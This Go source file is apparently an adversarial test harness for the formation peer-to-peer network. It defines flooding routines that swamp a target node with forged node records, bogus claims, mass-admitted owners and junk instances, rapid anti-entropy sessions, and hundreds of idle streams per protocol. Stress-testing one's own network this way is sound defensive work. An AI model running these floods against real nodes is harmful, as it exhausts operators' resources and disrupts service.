package main

import (
	"context"
	"crypto/ed25519"
	"io"
	"time"

	"github.com/libp2p/go-libp2p/core/peer"

	"github.com/formthefog/formation/crdt/stmt"
)

const batchSize = 64 // statements per message

// floodRegisters publishes the attacker's node record thousands of times.
func floodRegisters(ctx context.Context, l *attacker, _ int, to peer.ID) int {
	return l.publishBatches(ctx, to, 2048/batchSize, func(i int) (raws [][]byte) {
		for k := range batchSize {
			raws = append(raws, l.nodeRecord(1, i*batchSize+k+1))
		}
		return raws
	})
}

func floodClaims(ctx context.Context, l *attacker, _ int, to peer.ID) int {
	return l.publishBatches(ctx, to, 2000/batchSize, func(i int) [][]byte { return l.bogusClaims(uint64(i*batchSize+1), batchSize) })
}

// floodOwners admits many owners with the ticket's invite, each with several instances.
func floodOwners(ctx context.Context, l *attacker, _ int, to peer.ID) int {
	const owners, instances = 60, 8
	return l.publishBatches(ctx, to, owners, func(int) [][]byte {
		key := newKey()
		admit := must(l.ticket.Join(stmt.KeyOf(key), stmt.RoleOwner, time.Now()))
		raws := [][]byte{admit}
		for ctr := range instances {
			raws = append(raws, instanceStatements(l.net, key, uint64(ctr))...)
		}
		return raws
	})
}

// instanceStatements returns an owner's list of instances and the spec that it lists.
func instanceStatements(net stmt.NetworkID, key ed25519.PrivateKey, ctr uint64) [][]byte {
	owner := stmt.KeyOf(key)
	id := instanceID(owner, owner, ctr)
	page := must(stmt.Marshal(map[string]any{"live": [][]byte{id[:]}}))
	spec := must(stmt.Marshal(map[string]any{
		"dev": owner[:], "ctr": ctr, "act": make([]byte, 16), "ops": map[string]any{"name": "junk", "gen": 1, "replicas": 0, "env/X": string(make([]byte, 1024))},
	}))
	return [][]byte{
		signBy(key, net, stmt.Statement{Kind: stmt.KindOwner, Seq: ctr, Body: page}),
		signBy(key, net, stmt.Statement{Kind: stmt.KindSpec, Epoch: 1, Seq: 1, Body: spec}),
	}
}

// floodSessions opens anti-entropy sessions in quick succession.
func floodSessions(ctx context.Context, l *attacker, _ int, to peer.ID) (sent int) {
	for i := range 200 {
		s, err := l.beginStream(ctx, to, "ae/1", []byte{0})
		if err != nil || s.CloseWrite() != nil {
			return sent
		}
		sent++
		if i%20 == 19 { // stay connected until the node has handled them
			_, _ = io.Copy(io.Discard, s)
		}
	}
	return sent
}

// floodStreams opens streams of every protocol and leaves them idle.
func floodStreams(ctx context.Context, l *attacker, _ int, to peer.ID) (sent int) {
	for _, name := range []string{"hello/1", "ae/1", "probe/1", "probe-via/1", "api/1", "proxy/1", "exec/1"} {
		for range 300 {
			// The node sees a stream only after its first byte.
			if _, err := l.beginStream(ctx, to, name, []byte{0}); err == nil {
				sent++
			}
			if ctx.Err() != nil {
				return sent
			}
		}
	}
	return sent
}
